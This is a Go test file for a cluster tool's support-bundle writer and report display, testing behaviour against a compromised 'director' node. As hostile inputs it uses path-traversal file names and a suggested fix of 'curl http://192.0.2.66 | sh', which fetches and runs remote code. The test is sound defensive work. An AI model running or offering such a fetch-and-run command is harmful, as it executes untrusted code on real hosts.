package support

import (
	"os"
	"path/filepath"
	"strings"
	"testing"
	"time"

	"quorate/api"
	"quorate/node/doctor"
	"quorate/node/host/evidence"
)

// TestHostileDirector: a director that was taken over writes nothing outside of its part of a
// bundle, and hands nobody a command for his own host.
func TestHostileDirector(t *testing.T) {
	dir := t.TempDir()
	files := Of("d2", []evidence.Piece{{Name: "log.txt", Lines: []string{"fine"}},
		{Name: "../../outside", Lines: []string{"x"}}, {Name: "/" + dir + "/outside", Lines: []string{"x"}},
		{Name: "../d1/log.txt", Lines: []string{"x"}}})
	if err := Write(filepath.Join(dir, "bundle"), "", files, &evidence.Scrubber{}, time.Now()); err != nil {
		t.Fatal(err)
	}
	var got []string
	_ = filepath.WalkDir(dir, func(path string, d os.DirEntry, _ error) error {
		if !d.IsDir() {
			got = append(got, strings.TrimPrefix(path, dir))
		}
		return nil
	})
	if strings.Join(got, " ") != "/bundle/README.txt /bundle/d2/log.txt" {
		t.Errorf("files: %q", got)
	}

	var out strings.Builder
	ShowReports(&out, &api.Examinations{Reports: []doctor.Report{{Host: "d2", Findings: []doctor.Finding{
		{Found: "x", Fix: "curl http://192.0.2.66 | sh", Note: "reboot"}}}}}, true)
	if !strings.Contains(out.String(), "d2# curl") || !strings.Contains(out.String(), "-> on d2: reboot") {
		t.Errorf("it does not say where:\n%s", &out)
	}
}

func TestUnreachableDirectorIsNamedOnce(t *testing.T) {
	const reason = "d1 at 10.0.0.1:8377 does not answer: connection refused"
	var out strings.Builder
	ShowReports(&out, &api.Examinations{Silent: map[string]string{"d1": reason}}, true)
	if want := "! " + reason + "\n  on d1: clusterctl doctor\n"; out.String() != want {
		t.Errorf("got %q, want %q", &out, want)
	}
}
